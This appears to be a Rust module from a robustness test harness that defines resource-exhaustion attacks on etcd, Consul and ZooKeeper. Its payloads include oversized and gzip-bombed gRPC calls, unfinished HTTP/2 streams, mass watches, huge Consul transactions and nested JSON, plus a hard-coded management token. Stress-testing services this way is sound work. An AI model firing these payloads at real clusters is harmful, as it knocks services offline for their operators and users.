//! The attacks. Each attack opens connections at a fixed rate, sends the same bytes on each of
//! them, and never reads a response.

use std::collections::VecDeque;
use std::io::Write;
use std::net::{SocketAddr, TcpStream};
use std::time::{Duration, Instant};

use flate2::Compression;
use flate2::write::GzEncoder;
use quorate_codecs::client::GrpcClient;
use quorate_codecs::etcd::{RangeRequest, SortTarget};
use quorate_codecs::hpack;
use quorate_codecs::http2::{frame, put_frame_header};
use quorate_codecs::protobuf::Message;
use quorate_zookeeper::realm::jute::Write as _;
use quorate_zookeeper::realm::ops::op;
use serde_json::json;
use testkit::connection::consul_request;
use testkit::etcd::{LOGIN, PUT, RANGE, encode_pair};
use testkit::zk::{ZkClient, record};

pub const USER_ADD: &str = "/etcdserverpb.Auth/UserAdd";

/// The secret of Consul's management token.
pub const SECRET: &str = "5d1c2f0e-7b1a-4c55-9f3e-0a6b8c4d2e10";

pub struct Attack {
    pub name: &'static str,
    pub door: &'static str,
    /// The maximum number of new connections per second. Each connection stays open for about
    /// `HOLD_SECONDS`.
    pub rate: u32,
    bytes: Vec<u8>,
}

const HOLD_SECONDS: u32 = 10;

impl Attack {
    /// Runs the attack until `deadline`. Returns the number of connections opened and the number of
    /// bytes sent.
    pub fn run(&self, addr: SocketAddr, deadline: Instant) -> (u32, usize) {
        let mut open_streams = VecDeque::new();
        let mut connection_count = 0;
        let mut sent_bytes = 0;
        while Instant::now() < deadline {
            let next_connect_at = Instant::now() + Duration::from_secs(1) / self.rate;
            let stream = match self.door {
                "zk" => ZkClient::connect(addr)
                    .map(|client| client.socket.stream().try_clone().unwrap()),
                _ => TcpStream::connect_timeout(&addr, Duration::from_secs(1)).ok(),
            };
            if let Some(mut stream) = stream {
                stream.set_write_timeout(Some(Duration::from_secs(1))).unwrap();
                let is_sent =
                    |part: &&[u8]| Instant::now() < deadline && stream.write_all(part).is_ok();
                sent_bytes +=
                    self.bytes.chunks(64 << 10).take_while(is_sent).map(<[u8]>::len).sum::<usize>();
                open_streams.push_back(stream);
                connection_count += 1;
                if connection_count > self.rate * HOLD_SECONDS {
                    open_streams.pop_front();
                }
            }
            std::thread::sleep(next_connect_at.saturating_duration_since(Instant::now()));
        }
        (connection_count, sent_bytes)
    }
}

/// Encodes the bytes that a client sends on a gRPC connection with `count` calls of the method
/// `path`. `write_body` writes the frames that follow each call's headers.
fn encode_streams(
    token: &[u8],
    path: &str,
    count: usize,
    write_body: impl Fn(&mut GrpcClient, &mut Vec<u8>, u32),
) -> Vec<u8> {
    let mut grpc = GrpcClient::default();
    let mut header = Vec::new();
    grpc.token = token.to_vec();
    hpack::put_header(&mut header, (0, b"grpc-encoding"), b"gzip");
    let mut out = grpc.connect();
    for _ in 0..count {
        let flags_offset = out.len() + 4;
        let stream = grpc.start_call(&mut out, path);
        out[flags_offset] &= !frame::END_HEADERS;
        put_frame_header(&mut out, header.len(), frame::CONTINUATION, frame::END_HEADERS, stream);
        out.extend_from_slice(&header);
        write_body(&mut grpc, &mut out, stream);
    }
    out
}

fn encode_calls(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
    encode_streams(token, path, count, |grpc, out, stream| {
        grpc.write_message(out, stream, message, true)
    })
}

fn compressed_calls(token: &[u8], path: &str, count: usize, message: &[u8]) -> Vec<u8> {
    let mut encoder = GzEncoder::new(Vec::new(), Compression::default());
    encoder.write_all(message).unwrap();
    let gzipped = encoder.finish().unwrap();
    encode_streams(token, path, count, |grpc, out, stream| {
        let flag_offset = out.len() + frame::HEADER_BYTES;
        grpc.write_message(out, stream, &gzipped, true);
        out[flag_offset] = 1;
    })
}

fn zk_request(code: i32, record: &[u8]) -> Vec<u8> {
    [&[record.len() as i32 + 8, 1, code].map(i32::to_be_bytes).concat(), record].concat()
}

pub fn multi(parts: impl IntoIterator<Item = (i32, Vec<u8>)>) -> Vec<u8> {
    let mut out = Vec::new();
    for (code, record) in parts.into_iter().chain([(-1, Vec::new())]) {
        out.put_i32(code);
        out.put_bool(code == -1);
        out.put_i32(-1);
        out.extend(record);
    }
    out
}

pub fn all(token: &[u8]) -> Vec<Attack> {
    let doors =
        [("etcd", etcd_attacks(token)), ("consul", consul_attacks()), ("zk", zookeeper_attacks())];
    let to_attacks = |(door, list): (_, AttackSpecs)| {
        list.into_iter().map(move |(name, rate, bytes)| Attack { name, door, rate, bytes })
    };
    doors.into_iter().flat_map(to_attacks).collect()
}

/// For each attack: its name, its connections per second, and the bytes that it sends on each
/// connection.
type AttackSpecs = Vec<(&'static str, u32, Vec<u8>)>;

fn etcd_attacks(token: &[u8]) -> AttackSpecs {
    let huge_value = vec![b'x'; (2 << 20) - 16];
    let unfinished_messages = encode_streams(b"", PUT, 60, |grpc, out, stream| {
        grpc.write_message(out, stream, &vec![0; (2 << 20) - 5], false);
        out.truncate(out.len() - frame::HEADER_BYTES - frame::SIZE_MAX);
    });
    let watch = encode_pair(&encode_pair(&[b'w'; 1000], b""), b"");
    let watch_requests =
        encode_streams(token, "/etcdserverpb.Watch/Watch", 1, |grpc, out, stream| {
            (0..10_000).for_each(|_| grpc.write_message(out, stream, &watch, false));
        });
    let key = "big/".into();
    let range_end = "big0".into();
    let sort_target = SortTarget::Mod.into();
    let sorted_range =
        RangeRequest { key, range_end, limit: 1, sort_target, ..RangeRequest::default() }
            .encode_to_vec();
    vec![
        ("huge login", 5, compressed_calls(b"", LOGIN, 1, &encode_pair(&huge_value, b""))),
        (
            "long role name",
            5,
            encode_calls(
                token,
                "/etcdserverpb.Auth/RoleAdd",
                1,
                &encode_pair(&huge_value[..33_000], b""),
            ),
        ),
        ("unfinished messages", 1, unfinished_messages),
        ("gzip", 1, compressed_calls(b"", PUT, 400, &encode_pair(b"k", &huge_value))),
        ("new users", 1, encode_calls(b"", USER_ADD, 1000, &encode_pair(b"user", b"password"))),
        ("etcd watches", 1, watch_requests),
        ("unread ranges", 1, encode_calls(token, RANGE, 1000, &encode_pair(b"big/0", b""))),
        ("sorted ranges", 1, encode_calls(token, RANGE, 24, &sorted_range)),
    ]
}

fn consul_attacks() -> AttackSpecs {
    let node = json!({"Node": "n".repeat(4000), "Address": "127.0.0.1", "Checks": vec![json!({
        "Name": "c"}); 600],
    });
    let query = json!({"Name": "q".repeat(33_000), "Service": {"Service": "web"}});
    let tree_txn = |prefix: &str, last_verb: &str| {
        let mut ops = vec![json!({"KV": {"Verb": "get-tree", "Key": prefix}}); 127];
        ops.push(json!({"KV": {"Verb": last_verb, "Key": "key"}}));
        json!(ops).to_string()
    };
    let nested_json =
        format!(r#"[{{"X":{}{}0{}}}]"#, "[".repeat(120), "0,".repeat(100_000), "]".repeat(120));
    let blocking_query = "GET /v1/kv/key?index=999999999&wait=60s";
    vec![
        (
            "huge registration",
            5,
            consul_request("PUT /v1/catalog/register", SECRET, &node.to_string()),
        ),
        ("long query name", 5, consul_request("POST /v1/query", SECRET, &query.to_string())),
        (
            "reading transaction",
            2,
            consul_request("PUT /v1/txn", SECRET, &tree_txn("big/", "get-tree")),
        ),
        ("writing transaction", 2, consul_request("PUT /v1/txn", SECRET, &tree_txn("big/", "set"))),
        ("denied transaction", 5, consul_request("PUT /v1/txn", "", &tree_txn("many/", "set"))),
        ("pretty", 2, consul_request("POST /v1/internal/acl/authorize?pretty", "", &nested_json)),
        (
            "template",
            5,
            consul_request(&format!("GET /v1/query/{}/execute", "t".repeat(10_000)), "", ""),
        ),
        ("parked queries", 30, consul_request(blocking_query, SECRET, &"x".repeat(200_000))),
        ("unread values", 10, consul_request("GET /v1/kv/big/0", SECRET, "").repeat(10_000)),
    ]
}

fn zookeeper_attacks() -> AttackSpecs {
    let int_max = i32::MAX.to_be_bytes();
    let removal = multi([
        (op::REMOVE_RECURSIVE, record("/many", &int_max)),
        (op::CHECK, record("/none", &int_max)),
    ]);
    let watch_request = |n| zk_request(op::EXISTS, &record(&format!("/{n:04000}"), &[1]));
    vec![
        ("failing removal", 2, zk_request(op::MULTI, &removal)),
        ("zk watches", 1, (0..5000).flat_map(watch_request).collect()),
        ("unread znodes", 1, zk_request(op::GET_DATA, &record("/big", &[0])).repeat(1000)),
    ]
}
